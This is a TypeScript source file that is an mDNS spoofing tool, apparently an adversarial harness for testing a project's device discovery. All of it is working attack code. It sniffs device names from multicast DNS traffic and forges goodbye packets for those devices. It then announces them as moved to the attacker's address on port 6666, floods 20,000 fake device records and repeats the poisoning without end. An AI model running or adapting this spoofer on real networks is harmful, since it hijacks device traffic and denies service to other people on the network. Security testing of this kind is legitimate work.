/**
 * spoofer.ts ADDRESS: an attacker on the network. Listens for names of devices, forges goodbyes for them, claims that they moved to
 * ADDRESS:6666, and makes up twenty thousand others. Prints a line after the first round, and continues until it is killed.
 */
import { createSocket } from 'node:dgram'
import { setTimeout as wait } from 'node:timers/promises'
import { encodeAnswers, pointer, serviceOf } from './dns-packet.ts'

const group = '224.0.0.251'
const port = 5353
const forged = 20_000
const perPacket = 10

const [address = ''] = process.argv.slice(2)
const received = new Set<string>()
const socket = createSocket({ type: 'udp4', reuseAddr: true })
socket.on('message', (packet, from) => {
  if (from.address === address) return
  // Sixteen hexadecimal digits: how our devices name themselves.
  for (const [, name] of packet
    .toString('latin1')
    .matchAll(/(?<![0-9a-f])([0-9a-f]{16})(?![0-9a-f])/g)) {
    if (name !== undefined) received.add(name)
  }
})
await new Promise<void>((settle) => socket.bind(port, '0.0.0.0', settle))
socket.addMembership(group, address)
socket.setMulticastInterface(address)

const send = (packet: Uint8Array) =>
  new Promise<void>((settle) => socket.send(packet, port, group, () => settle()))

function madeUp(at: number): string {
  return at.toString(16).padStart(16, '0')
}

async function slander(): Promise<void> {
  for (const name of received) {
    await send(encodeAnswers([pointer(name, 0)]))
    await send(encodeAnswers(serviceOf(name, { address, port: 6666, ttl: 120 })))
  }
}

for (let turn = 0; turn < 20; turn++) {
  await slander()
  await wait(100)
}
for (let at = 0; at < forged; at += perPacket) {
  const names = Array.from({ length: perPacket }, (_, each) => madeUp(at + each))
  const answers = names.flatMap((name) => serviceOf(name, { address, port: 6666, ttl: 4500 }))
  await send(encodeAnswers(answers))
  if (at % 1_000 === 0) await wait(10)
}
process.stdout.write(`${JSON.stringify({ slandered: received.size, forged })}\n`)
for (;;) {
  await slander()
  await wait(100)
}
